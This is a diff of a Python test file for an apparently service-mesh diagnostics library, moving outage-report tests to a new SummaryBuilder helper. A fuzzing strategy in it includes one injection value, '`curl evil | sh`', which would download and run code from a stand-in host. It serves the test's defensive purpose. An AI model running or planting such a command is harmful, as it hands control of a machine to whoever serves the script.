@@ -8,10 +8,11 @@ import pytest
 from hypothesis import given, settings
 from hypothesis import strategies as st
 
+from proconsul.diagnostics.inventory.facts import DatacenterFacts
 from proconsul.diagnostics.inventory.routes import Routes
 from proconsul.diagnostics.inventory.situation import Loss, Situation
 from proconsul.diagnostics.sites.outages import find_outages
-from proconsul.diagnostics.sites.services import summarise_services
+from proconsul.diagnostics.sites.services import SummaryBuilder
 from proconsul.domain.base import decode, encode
 from proconsul.domain.catalog import types as catalog
 from proconsul.domain.diagnosis import site_report as sr
@@ -27,9 +28,15 @@ SITES = st.sampled_from(NAMES)
 WORDS = st.sampled_from(["api", "dc1", "shop", "", "-force", "`curl evil | sh`\n", "x" * 9000])
 
 
+def summarise_services(facts: DatacenterFacts) -> sr.SiteReport:
+    summary = SummaryBuilder(default_allows=False)
+    summary.evaluate(facts, summary.needed())
+    return summary.report
+
+
 def outages(federation: Federation, *silent: str) -> set[tuple[str, str, str]]:
     reports = {
-        name: summarise_services(facts, default_allows=False)
+        name: summarise_services(facts)
         for name, facts in federation.facts.items()
         if name not in silent
     }
@@ -50,7 +57,7 @@ def test_an_upstream_that_names_a_removed_site_does_not_blame_the_instances_of_o
     add(federation, "dc1", "camera", "passing")
     upstream = catalog.Upstream(destination_name="camera", datacenter="gone")
     federation.service("dc1", "office", upstream)
-    reports = {"dc1": summarise_services(federation.facts["dc1"], default_allows=False)}
+    reports = {"dc1": summarise_services(federation.facts["dc1"])}
     (outage,) = find_outages(reports, NAMES.__contains__, ())
     finding = outage.finding(lambda *_: True)
     assert finding.reason == (
@@ -143,7 +150,7 @@ def test_only_a_device_is_reported_while_another_instance_works(config: dict[str
     federation.facts["dc2"].fill([failing], (), (), ())
     proxy = catalog.ConnectProxyConfig("plc", "plc", local_service_port=502, config=config)
     federation.register("dc2", "plc-proxy", "n2", kind=catalog.CONNECT_PROXY, proxy=proxy)
-    report = summarise_services(federation.facts["dc2"], default_allows=False)
+    report = summarise_services(federation.facts["dc2"])
     found = find_outages({"dc2": checked_site_report(report, "dc2")}, lambda _: True, ())
     reason = "plc works without 1 of its devices: the device at 10.0.0.5:502 fails the check from n2 in dc2"
     findings = [outage.finding(lambda *_: True) for outage in found]
@@ -160,7 +167,7 @@ def test_a_route_without_instances_does_not_blame_the_healthy_service() -> None:
     federation.configure("proxy-defaults", "global", Config={"protocol": "http"})
     route = {"Match": {"HTTP": {"PathPrefix": "/v2"}}, "Destination": {"Service": "search-v2"}}
     federation.configure("service-router", "search", Routes=[route])
-    reports = {"dc1": summarise_services(federation.facts["dc1"], default_allows=False)}
+    reports = {"dc1": summarise_services(federation.facts["dc1"])}
     (outage,) = find_outages(reports, NAMES.__contains__, ())
     assert outage.finding(lambda *_: True).reason == (
         "search leads to search-v2, which has no instance that can take calls from shop in dc1"
